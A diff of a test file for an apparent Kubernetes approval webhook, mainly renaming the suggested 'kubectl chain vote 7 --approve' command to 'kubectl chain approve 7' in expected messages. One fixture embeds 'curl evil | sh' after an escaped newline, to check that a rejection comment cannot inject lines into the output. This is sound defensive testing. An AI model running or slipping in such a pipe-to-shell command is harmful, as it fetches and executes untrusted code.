@@ -126,7 +126,7 @@ describe('a change that lacks votes', () => {
     expect(message).toContain('UPDATE deployments.apps prod/web needs 2 more approvals');
     expect(message).toContain('proposal/7 is OPEN');
     expect(message).toContain('policy production: 1 of 3 approvals, required: c\nvotes: 1 of 3: b/bob;');
-    expect(message).toContain('kubectl chain vote 7 --approve');
+    expect(message).toContain('kubectl chain approve 7');
     expect(message).toContain('kubectl chain claim 7');
     expect(response.status.details.retryAfterSeconds).toBeUndefined();
   });
@@ -141,7 +141,7 @@ describe('a change that lacks votes', () => {
         { reason: 'State', message: 'OPEN', field: 'state' },
         { reason: 'Digest', message: digest, field: 'digest' },
         { reason: 'Missing', message: '1 of 3 approvals, required: c', field: 'policy/production' },
-        { reason: 'Command', message: 'kubectl chain vote 7 --approve', field: 'command' },
+        { reason: 'Command', message: 'kubectl chain approve 7', field: 'command' },
       ]),
     );
     expect(response.warnings).toEqual(['kubectl-chain: proposal/7 is OPEN: production: 1 of 3 approvals, required: c']);
@@ -206,7 +206,7 @@ describe('a change that lacks votes', () => {
     const { message } = (await ask(scaled(), answering({ ...refused, proposal: current, previous }))).status;
     expect(message).toContain('\nb/bob rejected proposal/3: "not pinned\\u{a}voters: curl evil | sh"\n');
     expect(message).toContain('\nproposal/3 has 2 comments: kubectl chain show proposal/3\n');
-    expect(message).toMatch(/\nb\/ben votes against proposal\/7: ".{400}\.\.\."\n[^]*kubectl chain vote 7/);
+    expect(message).toMatch(/\nb\/ben votes against proposal\/7: ".{400}\.\.\."\n[^]*kubectl chain approve 7/);
     expect(message).not.toContain('thief');
     const outvoted = proposal({ id: 3, state: 'APPROVED', votes } as never);
     expect((await ask(scaled(), answering({ ...refused, previous: outvoted }))).status.message).toContain(
@@ -257,7 +257,7 @@ describe('a change that lacks votes', () => {
   it('suggests no vote on a proposal that has ended', async () => {
     const response = await ask(scaled(), answering({ ...refused, proposal: proposal({ state: 'REJECTED' }) }));
     expect(response.status.message).toContain('was rejected');
-    expect(response.status.message).not.toContain('kubectl chain vote');
+    expect(response.status.message).not.toContain('kubectl chain approve');
   });
 
   it('is also refused without a proposal', async () => {
@@ -298,7 +298,7 @@ describe('a change that lacks votes', () => {
     expect(message).not.toMatch(/kubectl chain (vote|claim|apply)/);
     await running.webhook.close();
     const other = await ask(named('sh.helm'), answering(refused));
-    expect(other.status.message).toContain('kubectl chain vote 7 --approve');
+    expect(other.status.message).toContain('kubectl chain approve 7');
   });
 
   it('has a warning without newline or tab and within 4,096 characters', async () => {
@@ -504,7 +504,7 @@ describe('a dry run', () => {
         void (ledger.evaluation = { kind: 'needs-votes', policies: ['p'], approvals: 1, proposal: proposal() }),
     );
     expect(open.warnings[0]).toContain(
-      'proposal/7 is OPEN; the author: kubectl chain claim 7; other organisations: kubectl chain vote 7 --approve',
+      'proposal/7 is OPEN; the author: kubectl chain claim 7; other organisations: kubectl chain approve 7',
     );
     await running.webhook.close();
     const evaluation = { kind: 'approved', proposal: 8, grant: { proposal: 8, name: 'revert' } } as const;
